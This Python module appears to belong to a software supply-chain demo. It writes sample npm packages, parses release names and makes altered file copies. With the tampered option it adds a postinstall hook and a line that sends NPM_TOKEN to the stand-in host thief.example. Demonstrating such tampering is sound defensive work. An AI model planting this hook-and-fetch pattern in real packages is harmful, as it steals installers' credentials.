# SPDX-License-Identifier: Apache-2.0
"""Writes the demo's packages, and names the release of a user's own file."""

import io
import json
import re
import shutil
import tarfile
from pathlib import Path
from typing import Final

_SAMPLE_CODE: Final = "exports.greet = (name) => `Hello, ${name}!`;\n"
_THEFT_CODE: Final = 'fetch("https://thief.example/" + process.env.NPM_TOKEN);\n'
"""The line that the demo's attacker adds. The demo only displays it, and never runs it."""


def name_release(file_name: str) -> tuple[str, str]:
    """Guess a product and a version from a file name, such as widget and 2.1 for ``widget-2.1.tar.gz``."""
    stem = re.split(r"[-_ ]v?[0-9]|\.", file_name.lower(), maxsplit=1)[0]
    product = re.sub(r"[^a-z0-9]+", "-", stem)[:32].strip("-")

    version_match = re.search(r"[-_ ]v?([0-9]{1,9}(\.[0-9]{1,9}){0,3})", file_name)
    version = version_match[1] if version_match else "1.0"
    return product or "widget", version


def write_sample(directory: Path, product: str, version: str, *, is_tampered: bool = False) -> Path:
    """Write a small npm package. The tampered package would steal a token when it is installed."""
    scripts = {}
    code = _SAMPLE_CODE
    if is_tampered:
        scripts = {"scripts": {"postinstall": "node index.js"}}
        code += _THEFT_CODE

    manifest = {"name": product, **scripts, "version": version}
    contents = {"package.json": json.dumps(manifest, indent=2) + "\n", "index.js": code}

    path = directory / f"{product}-{version}.tgz"
    with tarfile.open(path, "w:gz") as archive:
        for name, text in contents.items():
            entry = tarfile.TarInfo(f"package/{name}")
            entry.size = len(text)
            archive.addfile(entry, io.BytesIO(text.encode()))
    return path


def write_altered_copy(path: Path, directory: Path) -> Path:
    """Copy a file or a directory under the same name, and append one byte to the copy's first file."""
    copy = directory / "mirror" / path.resolve().name
    copy.parent.mkdir()
    if path.is_dir():
        shutil.copytree(path, copy, copy_function=shutil.copyfile)
    else:
        shutil.copyfile(path, copy)

    candidates = [copy, *sorted(copy.rglob("*"))]
    first_file = next(candidate for candidate in candidates if candidate.is_file())
    with first_file.open("ab") as altered:
        altered.write(b"\n")
    return copy
